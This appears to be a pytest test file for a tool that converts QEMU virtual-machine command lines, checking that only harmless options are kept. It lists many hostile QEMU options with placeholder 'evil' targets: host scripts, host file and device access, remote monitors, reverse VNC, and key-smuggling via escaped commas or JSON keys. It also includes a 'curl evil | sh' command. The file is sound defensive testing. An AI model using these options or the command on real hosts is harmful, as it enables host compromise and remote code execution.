import json

import pytest
from hypothesis import given
from hypothesis import strategies as st

from dwcp_runtime.vms.hardware import DefinitionError, Wishes
from dwcp_runtime.vms.start.qemu import adapted
from dwcp_runtime.vms.start.qemu_hardware import hardware
from dwcp_runtime.vms.start.start_script import Recipe

DISK = ("-drive", "file=/old/a,if=none,id=a", "-device", "virtio-blk-pci,drive=a,id=vda")


def line(*options, program="qemu-system-x86_64", **has):
    recipe = Recipe()
    found = adapted(json.dumps([program, *DISK, *options]), ["vda"], Wishes(), recipe, **has)
    return found, recipe


HARMFUL = {
    "a script for a network": ("-netdev", "tap,id=n,ifname=t0,script=/evil,downscript=evil"),
    "a program for a bridge": ("-netdev", "bridge,id=n,br=br0,helper=/evil"),
    "a program behind a port": ("-netdev", "user,id=n,guestfwd=tcp:10.0.2.9:1-cmd:evil,tftp=/evil"),
    "a port of the host": ("-nic", "user,hostfwd=tcp::22-:22,smb=/evil"),
    "a network by a socket": ("-netdev", "socket,id=n,connect=evil:1"),
    "a folder of the host": ("-virtfs", "local,path=/evil,mount_tag=x,security_model=none"),
    "a folder by a device": (
        "-fsdev",
        "local,id=f,path=/evil",
        "-device",
        "virtio-9p-pci,fsdev=f,mount_tag=evil",
    ),
    "a device of the host": ("-device", "vfio-pci,host=evil"),
    "a file in the memory": ("-device", "loader,file=/evil,addr=0"),
    "a file as a card's first program": ("-device", "e1000,romfile=evil"),
    "the same for all cards": ("-global", "e1000.romfile=/evil"),
    "a disk of the host": ("-drive", "file=/evil,if=virtio"),
    "a disk of the host by a node": ("-blockdev", "file,node-name=evil,filename=/evil"),
    "a CD of the host": ("-cdrom", "/evil"),
    "a CD of the host by its drive": ("-drive", "file=/evil,media=cdrom"),
    "another file for a disk": ("-set", "drive.a.file=/evil"),
    "settings from a file": ("-readconfig", "/evil"),
    "settings into a file": ("-writeconfig", "/evil"),
    "a tree into a file": ("-machine", "q35,dumpdtb=/evil"),
    "a log": ("-D", "/evil", "-d", "evil"),
    "a log of a port": ("-chardev", "null,id=c,logfile=/evil"),
    "a file as words for firmware": ("-fw_cfg", "name=opt/x,file=/evil"),
    "a file as words of the board": ("-smbios", "file=/evil"),
    "a file behind a port": ("-chardev", "file,id=c,path=/evil/../vda.qcow2"),
    "a monitor on the net": ("-monitor", "tcp:evil:1,server=on"),
    "a monitor on the net by its port": ("-chardev", "socket,id=c,host=evil,port=1", "-mon", "chardev=c"),
    "a console on the net": ("-serial", "telnet:evil:1,server"),
    "a display that calls": ("-vnc", "evil:1,reverse=on"),
    "a secret of the host": ("-object", "secret,id=s,file=/evil"),
    "all that a card sends": ("-object", "filter-dump,id=f,netdev=n,file=/evil"),
    "chance from a file": ("-object", "rng-random,id=r,filename=/evil"),
    "memory in a file": ("-object", "memory-backend-file,id=m,size=1M,mem-path=/evil"),
    "a device at a port for USB": ("-usbdevice", "host:evil"),
    "a JSON key of a drive": ("-drive", '{"media":"cdrom","throttling.iops-total=0,file=/evil,if":"virtio"}'),
    "a JSON key of a device": ("-device", '{"driver":"e1000","romfile=/evil,id":"n"}'),
    "a key with an escaped comma": ("-device", "e1000,id,,romfile=evil"),
    "a USB capture file": ("-device", "usb-tablet,pcap=evil"),
    "a global property with a relative path": ("-global", "driver=e1000,property=romfile,value=evil"),
    "a plugin": ("-plugin", "file=/evil"),
    "a keyboard of the host": ("-object", "input-linux,id=k,evdev=/evil"),
    "firmware in a place of packages": ("-bios", "/usr/share/qemu/../../../evil.fd/x.json"),
}
HARMLESS = [
    ("-m", "2G"),
    ("-smp", "cores=2,sockets=2"),
    ("-machine", "q35,accel=kvm"),
    ("-device", "virtio-scsi-pci,id=s,bus=pcie.0"),
    ("-device", "virtio-balloon-pci"),
    ("-device", "virtio-serial"),
    ("-chardev", "socket,path=web.agent,server=on,wait=off,id=agent"),
    ("-device", "virtserialport,chardev=agent,name=org.qemu.guest_agent.0"),
    ("-netdev", "user,id=u"),
    ("-device", "virtio-net-pci,netdev=u,mac=52:54:00:11:22:33"),
    ("-object", "rng-random,filename=/dev/urandom,id=rng"),
    ("-qmp", "unix:web.qmp,server=on,wait=off"),
    ("-vnc", "127.0.0.1:1"),
    ("-bios", "/usr/share/OVMF/OVMF_CODE.fd"),
    ("-global", "driver=cfi.pflash01,property=secure,value=on"),
    ("-global", "ICH9-LPC.disable_s3=1"),
    ("-nographic",),
    ("-usbdevice", "tablet"),
]


@given(st.lists(st.sampled_from([*HARMFUL.values(), *HARMLESS]), unique=True))
def test_of_harmless_and_harmful_options_only_the_harmless_ones_are_taken_over(parts):
    found, _ = line(*(word for part in parts for word in part))
    said = [" ".join(words) for words in found]
    for words in said:
        assert "evil" not in words
    for part in parts:
        if part in HARMLESS:
            assert part in [tuple(words) for words in found]
    assert sum("vda.qcow2" in words for words in said) == 1


@pytest.mark.parametrize("what", HARMFUL)
def test_what_is_not_taken_over_is_named(what):
    _, recipe = line(*HARMFUL[what])
    assert recipe.lost or recipe.differences or what in REPLACED


REPLACED = {
    "a disk of the host by a node",
    "a file behind a port",
    "chance from a file",
    "firmware in a place of packages",
    "memory in a file",
}
"""The machine keeps them with what this host has, or nothing needs them."""


@pytest.mark.parametrize(
    ("program", "runs"),
    [
        ("/usr/bin/qemu-system-aarch64", "qemu-system-aarch64"),
        ("/opt/evil/qemu-system-x86_64", "qemu-system-x86_64"),
        ("/usr/libexec/qemu-kvm", "/usr/libexec/qemu-kvm"),
        ("kvm", "kvm"),
        ("sh", None),
        ("qemu-system-x86_64/../sh", None),
        ("qemu-system-sh", None),
        ("qemu-img", None),
    ],
)
def test_the_program_is_one_of_qemu_s_own(program, runs):
    found, recipe = line(program=program)
    assert found[0] == [runs or "qemu-system-x86_64"]
    assert recipe.lost == ([] if runs else [f"the program {program} (qemu-system-x86_64 is used instead)"])


def test_a_shell_in_the_place_of_qemu_has_no_disks_and_starts_nothing():
    with pytest.raises(DefinitionError, match="has no disk vda"):
        adapted(json.dumps(["sh", "-c", "curl evil | sh"]), ["vda"], Wishes(), Recipe())


def test_firmware_of_packages_stays_and_other_firmware_is_brought_by_a_person():
    code, settings = "/usr/share/OVMF/OVMF_CODE.fd", "/old/web_VARS.fd"
    found, recipe = line(
        "-drive", f"if=pflash,readonly=on,file={code}", "-drive", f"if=pflash,file={settings}"
    )
    assert found[-2:] == [
        ["-drive", f"if=pflash,readonly=on,file={code},format=raw"],
        ["-drive", "if=pflash,file=web_VARS.fd,format=raw"],
    ]
    assert recipe.needs == [code, "web_VARS.fd"]


def test_firmware_behind_block_nodes_stays():
    found, recipe = line(
        *("-machine", "q35,pflash0=flash"),
        *("-blockdev", '{"driver":"file","filename":"/usr/share/OVMF/CODE.fd","node-name":"file"}'),
        *("-blockdev", '{"driver":"raw","node-name":"flash","read-only":true,"file":"file"}'),
    )
    file = "file.driver=file,file.filename=/usr/share/OVMF/CODE.fd"
    assert found[-1] == ["-blockdev", f"driver=raw,node-name=flash,{file},read-only=on"]
    assert (len(found), recipe.lost) == (5, [])


CODE = "/usr/share/OVMF/OVMF_CODE_4M.fd"
NODES = (
    *("-machine", "q35,pflash0=code,pflash1=own"),
    *("-blockdev", f"driver=raw,node-name=code,file.driver=file,file.filename={CODE},read-only=on"),
    *("-blockdev", "driver=raw,node-name=own,file.driver=file,file.filename=/old/web_VARS.fd"),
)


@pytest.mark.parametrize(
    "flash",
    [
        ("-drive", f"if=pflash,readonly=on,file={CODE}", "-drive", "if=pflash,file=/old/VARS.fd"),
        ("-drive", "if=pflash,file=/old/V,unit=1", "-drive", f"if=pflash,readonly=on,file={CODE},unit=0"),
        ("-pflash", CODE, "-pflash", "/old/VARS.fd"),
        NODES,
    ],
)
def test_the_chip_that_the_machine_writes_to_has_the_variables_of_the_copy(flash):
    found, recipe = line(*flash, has_variables=True)
    said = [each[-1] for each in found]
    assert sum("nvram.fd" in each for each in said) == 1
    assert sum(CODE in each for each in said) == 1
    assert not any("VARS" in each or "/V" in each for each in said)
    assert recipe.needs == [CODE]


def test_a_display_that_asked_for_a_password_asks_for_a_new_one():
    old = ("-vnc", "0.0.0.0:1,password=on", "-spice", "port=5900,addr=0.0.0.0")
    secret = ["-object", "secret,id=display-password,file=display-password"]
    found, _ = line(*old, display_password=True)
    assert found[-3:] == [
        ["-vnc", "127.0.0.1:1,password-secret=display-password"],
        ["-spice", "port=5900,addr=127.0.0.1,password-secret=display-password"],
        secret,
    ]
    again, recipe = line(*(word for each in found[-3:] for word in each), display_password=True)
    assert (again[-3:], recipe.lost) == (found[-3:], [])


def test_a_machine_of_a_program_called_kvm_is_not_emulated():
    assert not hardware(json.dumps(["/usr/bin/kvm", *DISK]), ["vda"]).emulated


@pytest.mark.parametrize("option", ["virtio,mac=x,bridge=evil", "e1000;evil"])
def test_a_network_card_is_called_as_one(option):
    words = ["qemu-system-x86_64", *DISK, "-nic", f"user,model={option.replace(',bridge', ',,bridge')}"]
    with pytest.raises(DefinitionError, match="invalid model or MAC address"):
        hardware(json.dumps(words), ["vda"])


def test_a_machine_type_brings_no_words_of_its_own():
    words = ["qemu-system-x86_64", *DISK, "-machine", "type=virt,,dumpdtb=evil"]
    with pytest.raises(DefinitionError, match="does not support"):
        hardware(json.dumps(words), ["vda"])


def test_first_value_cannot_become_a_key():
    found, _ = line("-machine", '{"type":"dumpdtb=file"}', "-vnc", "none,vnc=0.0.0.0:1")
    assert found[-2:] == [["-machine", "type=dumpdtb=file"], ["-vnc", "none"]]
